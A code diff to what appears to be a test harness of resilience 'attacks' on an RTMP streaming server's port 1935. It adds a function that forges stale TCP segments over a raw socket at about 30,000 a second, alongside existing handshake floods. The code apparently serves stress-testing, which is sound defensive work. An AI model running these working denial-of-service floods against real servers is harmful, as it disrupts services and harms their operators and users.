@@ -1,6 +1,7 @@
 """Strangers on the port by which the encoder publishes."""
 
 import collections
+import contextlib
 import random
 import socket
 import struct
@@ -12,7 +13,7 @@ from . import attack, require, understood
 RTMP_PORT = 1935
 HELLO = b"\3" + bytes(1536)
 # The trial replaces the encoder's connection this far into the attack, and times its return.
-RECONNECT = dict(rtmp_reconnect_s=8)
+RECONNECT = dict(reconnect_s=8)
 
 
 def text(value):
@@ -39,7 +40,8 @@ def converse(target, messages):
                 replies = b""
                 tcp.sendall(handshake[1:1537] + messages)
                 tcp.shutdown(socket.SHUT_WR)
-                replies = reader.read()
+                while more := reader.read1():  # It ends with a reset.
+                    replies += more
     except OSError:
         pass
     return replies
@@ -94,3 +96,45 @@ def rtmp_silent_flood(target):
 def rtmp_handshake_flood(target):
     "1,000 connections a second that each ask for a 3 kB handshake, while the encoder reconnects."
     return flood(target, 1000, HELLO)
+
+
+def repeated_segment(raw, tcp):
+    """A segment that repeats the last byte of the handshake, made from the SYN-ACK that `raw` has seen."""
+    (source, source_port), (destination, _) = tcp.getsockname(), tcp.getpeername()
+    while True:
+        _, to, seq, ack, _, flags = struct.unpack_from(">HHIIBB", raw.recv(100), 20)
+        if to == source_port and flags == 0x12:
+            break
+    segment = struct.pack(">HHIIBBHHH", source_port, RTMP_PORT, (ack - 2) % 2**32, (seq + 1) % 2**32, 0x50, 0x10, 500, 0, 0) + bytes(2)
+    summed = socket.inet_aton(source) + socket.inet_aton(destination) + struct.pack(">HH", 6, len(segment)) + segment
+    checksum = -sum(struct.unpack(f">{len(summed) // 2}H", summed)) % 0xFFFF
+    return segment[:16] + struct.pack(">H", checksum) + segment[18:]
+
+
+@attack(**RECONNECT)
+def rtmp_repeated_segments(target):
+    "30,000 old segments a second, each of which the kernel acknowledges, on a new connection whenever it can get one."
+    check_that_it_speaks_rtmp(target)
+    count = connections = replies = 0
+    while target.time_left() > 1:
+        with socket.socket(type=socket.SOCK_RAW, proto=socket.IPPROTO_TCP) as raw, socket.socket() as tcp:
+            raw.settimeout(0.05), tcp.settimeout(0.05)
+            try:
+                tcp.connect((target.origin[0], RTMP_PORT))
+                segment = repeated_segment(raw, tcp)
+                # A reply shows that the origin holds the connection. Half-open ones are the kernel's: see docs/security.md.
+                tcp.settimeout(1), tcp.sendall(HELLO), tcp.recv(1)
+                connections += 1
+            except OSError:
+                continue
+            began, sent = time.time(), 0
+            while (elapsed := time.time() - began) < 0.5:
+                for _ in range(min(200, int(elapsed * 30_000) - sent)):
+                    sent += bool(raw.sendto(segment, (target.origin[0], 0)))
+                time.sleep(0.0005)
+            count += sent
+            with contextlib.suppress(TimeoutError):
+                while True:
+                    replies += raw.recv(100)[33] == 0x10
+    understood(replies > 10, f"only {replies} were acknowledged")
+    return f"{count} segments on {connections} connections"
